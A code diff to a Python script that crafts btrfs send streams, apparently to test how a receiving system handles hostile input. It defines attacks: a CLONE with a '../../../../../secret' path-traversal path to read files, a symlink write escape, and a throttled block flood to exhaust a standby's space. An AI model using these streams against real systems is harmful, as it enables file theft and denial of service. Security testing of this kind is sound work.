@@ -3,10 +3,20 @@ import os
 import struct
 import subprocess
 import sys
+import time
 
 SUBVOL, MKFILE, MKNOD, SYMLINK, RENAME, WRITE, CLONE, END = 1, 3, 5, 8, 9, 15, 16, 21
 UUID, CTRANSID, INO, MODE, RDEV, PATH, PATH_TO, PATH_LINK, OFFSET, DATA = 1, 2, 3, 5, 8, 15, 16, 17, 18, 19
 CLONE_UUID, CLONE_CTRANSID, CLONE_PATH, CLONE_OFFSET, CLONE_LEN = 20, 21, 22, 23, 24
+
+
+def crc_of_byte(crc):
+    for _ in range(8):
+        crc = crc >> 1 ^ 0x82F63B78 * (crc & 1)
+    return crc
+
+
+CRC = [crc_of_byte(byte) for byte in range(256)]
 
 
 def command(number, attributes):
@@ -16,9 +26,7 @@ def command(number, attributes):
         body += struct.pack("<HH", kind, len(value)) + value
     crc = 0
     for byte in struct.pack("<IHI", len(body), number, 0) + body:
-        crc ^= byte
-        for _ in range(8):
-            crc = crc >> 1 ^ 0x82F63B78 * (crc & 1)
+        crc = crc >> 8 ^ CRC[(crc ^ byte) & 255]
     return struct.pack("<IHI", len(body), number, crc) + body
 
 
@@ -46,6 +54,9 @@ if attack == "flood":
     # Each of these writes takes a whole block.
     for block in range(1 << 20):
         out.write(write("file", block * 4096))
+        # The standby's reserve is tiny here, and is meant to last for some seconds.
+        if block % 256 == 0:
+            time.sleep(0.1)
 steal = {CLONE_UUID: uuid, CLONE_CTRANSID: 1, CLONE_PATH: "../../../../../secret", CLONE_OFFSET: 0, CLONE_LEN: 4096}
 attacks = {
     "link": [command(SYMLINK, {PATH: "link", INO: 300, PATH_LINK: os.getcwd()}), write("link/victim")],
